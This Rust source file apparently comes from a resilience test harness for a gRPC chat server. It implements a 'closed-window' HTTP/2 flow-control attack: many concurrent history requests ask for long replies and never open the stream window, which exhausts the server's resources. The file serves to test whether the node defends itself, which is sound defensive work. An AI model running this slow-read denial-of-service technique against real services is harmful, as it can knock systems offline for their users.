//! HTTP/2 flow control attack: the client requests large replies and never opens the stream window.

use anyhow::Result;
use proto::v2::GetHistoryRequest;
use proto::v2::chat_client::ChatClient;
use tokio::task::JoinSet;
use tonic::transport::Channel;
use wire::codec::Codec;

use super::unread_replies::{MESSAGES, write_long};
use super::{Attack, AttackFn};
use crate::attack::AttackContext;
use crate::bounds::POLL_INTERVAL;
use crate::clients::{self, ATTACKER};

pub(super) const ATTACK: Attack = Attack {
    name: "closed-window",
    about: "8 gRPC connections ask for long messages and let none of them be sent",
    accounts: 0,
    prepare,
};

const CONNECTIONS: usize = 8;

/// Calls open at once on each connection: as many as a node admits by default, and some more.
const CALLS: usize = 250;

/// Most calls in the whole attack. A call that ends is begun again.
const CALLS_MAX: usize = 100_000;

const NAME: &str = "plugger";

fn prepare(ctx: &AttackContext<'_>) -> Result<AttackFn> {
    let mut client = ctx.attacker(Codec::Samira2, NAME)?;
    let conversation = client.open(NAME)?;
    write_long(&mut client, conversation)?;
    let runtime = harness::runtime();
    let address = ctx.target();
    let (channels, token) = runtime.block_on(async {
        let (_, token) = clients::log_in(ATTACKER, address, NAME).await?;
        anyhow::Ok((clients::narrow(ATTACKER, address, CONNECTIONS, 0).await?, token))
    })?;
    Ok(Box::new(move |ctx| runtime.block_on(run_attack(ctx, &channels, &token, conversation))))
}

async fn run_attack(ctx: &AttackContext<'_>, channels: &[Channel], token: &str, conversation: u64) -> String {
    let mut calls = JoinSet::new();
    let (mut begun, mut ended) = (0, 0);
    while !ctx.is_over() {
        while calls.len() < CONNECTIONS * CALLS && begun < CALLS_MAX {
            let mut client = ChatClient::new(channels[begun % CONNECTIONS].clone());
            let history = GetHistoryRequest { conversation, limit: MESSAGES, ..Default::default() };
            let request = harness::grpc::with(token, history);
            calls.spawn(async move { client.get_history(request).await.is_ok() });
            begun += 1;
        }
        // A node that ends calls or connections has defended itself. It gets new calls, but not in a tight loop.
        tokio::time::sleep(POLL_INTERVAL).await;
        while calls.try_join_next().is_some() {
            ended += 1;
        }
    }
    format!("{begun} calls, {ended} ended by the node")
}
